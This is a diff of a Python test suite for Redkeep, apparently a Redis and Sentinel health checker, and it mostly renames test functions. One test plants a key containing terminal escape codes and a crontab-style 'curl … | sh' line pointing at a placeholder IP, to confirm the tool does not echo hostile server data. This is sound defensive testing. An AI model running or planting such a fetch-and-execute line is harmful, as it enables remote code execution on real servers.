@@ -81,7 +81,7 @@ def test_json_output_has_the_documented_keys(run: Redkeep, tmp_path: Path) -> No
         assert {"no-password", "keepalive-off"} <= {f["rule"] for f in result.json["findings"]}
 
 
-def test_text_names_errors_first_and_fits_the_terminal(run: Redkeep, tmp_path: Path) -> None:
+def test_text_lists_errors_first_and_fits_the_terminal(run: Redkeep, tmp_path: Path) -> None:
     with running(BINARY, tmp_path / "a", f"{REMOTE_ACCESS}tcp-keepalive 0\n") as server:
         result = run("check", f"127.0.0.1:{server.port}")
         assert result.status == 3
@@ -98,7 +98,7 @@ def test_text_names_errors_first_and_fits_the_terminal(run: Redkeep, tmp_path: P
         assert max(map(len, prose)) <= 80, max(prose, key=len)  # commands to paste are one line each
 
 
-def test_names_from_servers_cannot_control_the_terminal(run: Redkeep, tmp_path: Path) -> None:
+def test_escape_codes_in_key_names_are_not_printed(run: Redkeep, tmp_path: Path) -> None:
     with running(BINARY, tmp_path / "a") as server:
         server.client().set("\x1b[2J\x1b[31mroot", "\n\n* * * * * curl http://203.0.113.66/x | sh\n\n")
         result = run("check", f"127.0.0.1:{server.port}")
@@ -117,7 +117,7 @@ def test_sentinels_are_discovered_from_a_server(run: Redkeep, tmp_path: Path) ->
         assert result.json["nodes"] == {"servers": 1, "sentinels": 2}
 
 
-def test_only_one_of_several_monitored_primaries_is_checked(run: Redkeep, tmp_path: Path) -> None:
+def test_name_in_the_url_selects_one_of_several_monitored_primaries(run: Redkeep, tmp_path: Path) -> None:
     with (
         running(BINARY, tmp_path / "a") as shop,
         running(BINARY, tmp_path / "b") as other,
@@ -151,7 +151,7 @@ def test_password_is_read_from_url_environment_or_file(run: Redkeep, tmp_path: P
         )
 
 
-def test_usage_errors(run: Redkeep, tmp_path: Path) -> None:
+def test_wrong_targets_and_options_are_explained(run: Redkeep, tmp_path: Path) -> None:
     unused_port = free_port()
     run("check").error(2, "no redkeep.yaml here")
     run("check", "http://127.0.0.1").error(2, "invalid server address", "redis://HOST:PORT")
